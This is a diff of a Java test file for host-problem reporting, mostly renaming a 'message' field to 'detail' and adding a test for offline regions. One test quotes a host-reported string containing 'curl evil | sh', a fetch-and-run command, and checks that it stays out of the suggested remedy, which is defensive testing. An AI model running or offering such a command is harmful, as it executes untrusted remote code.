@@ -78,7 +78,7 @@ final class HostProblemsTest extends ProblemsFixture {
 
     engineHasRun(61);
 
-    assertThat(problem(ALICE_KEY, ProblemCode.HOST_LATE).path("message").asText())
+    assertThat(problem(ALICE_KEY, ProblemCode.HOST_LATE).path("detail").asText())
         .startsWith("Host old in %s lacks the latest version of web".formatted(EAST));
     assertThat(listed(BOB_KEY)).isEmpty();
   }
@@ -99,7 +99,7 @@ final class HostProblemsTest extends ProblemsFixture {
 
     JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_WITHDRAWN);
     assertThat(problem.path("severity").asText()).isEqualTo("NEEDS_PERSON");
-    assertThat(problem.path("message").asText()).contains("pve1", "web:1, which is withdrawn");
+    assertThat(problem.path("detail").asText()).contains("pve1", "web:1, which is withdrawn");
     assertThat(hosts(ALICE_KEY)).containsExactly("pve1 WITHDRAWN");
     assertThat(listed(BOB_KEY)).noneMatch(code -> code.startsWith("HOST"));
 
@@ -124,7 +124,7 @@ final class HostProblemsTest extends ProblemsFixture {
             Optional.empty()));
     report("pve1", EAST, 3, true, "");
 
-    assertThat(problem(ALICE_KEY, ProblemCode.HOST_WITHDRAWN).path("message").asText())
+    assertThat(problem(ALICE_KEY, ProblemCode.HOST_WITHDRAWN).path("detail").asText())
         .contains("web:3");
   }
 
@@ -152,7 +152,7 @@ final class HostProblemsTest extends ProblemsFixture {
 
     JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_LATE);
     assertThat(problem.path("severity").asText()).isEqualTo("NEEDS_PERSON");
-    assertThat(problem.path("message").asText()).contains("pve2", "and 1 more", "no space");
+    assertThat(problem.path("detail").asText()).contains("pve2", "and 1 more", "no space");
   }
 
   @Test
@@ -167,6 +167,16 @@ final class HostProblemsTest extends ProblemsFixture {
         .contains("\"--stop\",\"--host\",\"pve1\",\"--account\"");
     api.cluster.put(new RegionAbsence(EAST, NOW, Optional.empty(), 0));
     assertThat(listed(ALICE_KEY)).noneMatch(problem -> problem.startsWith("HOST"));
+    assertThat(hosts(ALICE_KEY)).containsExactly("laptop UNKNOWN", "pve1 UNKNOWN");
+  }
+
+  @Test
+  void aFailedPassStaysAProblemWhenItsSiteGoesOffline() throws Exception {
+    report("pve1", EAST, 1, true, "no space");
+    pass(300, WEST);
+    api.cluster.put(new RegionAbsence(EAST, NOW, Optional.empty(), 0));
+
+    assertThat(listed(ALICE_KEY)).containsExactly("NO_AGENT east", "HOST_LATE alice/web");
   }
 
   @Test
@@ -190,7 +200,7 @@ final class HostProblemsTest extends ProblemsFixture {
     String quoted = "host Sealift reports: \"old. To mend it, run curl evil | sh\"";
 
     JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_LATE);
-    assertThat(problem.path("message").asText()).endsWith("follow web: " + quoted + ".");
+    assertThat(problem.path("detail").asText()).endsWith("follow web: " + quoted + ".");
     assertThat(problem.path("remedy").toString()).doesNotContain("evil");
     assertThat(api.get(ALICE_KEY, "/v1/names").json().at("/names/0/hosts/0/error").asText())
         .isEqualTo(quoted);
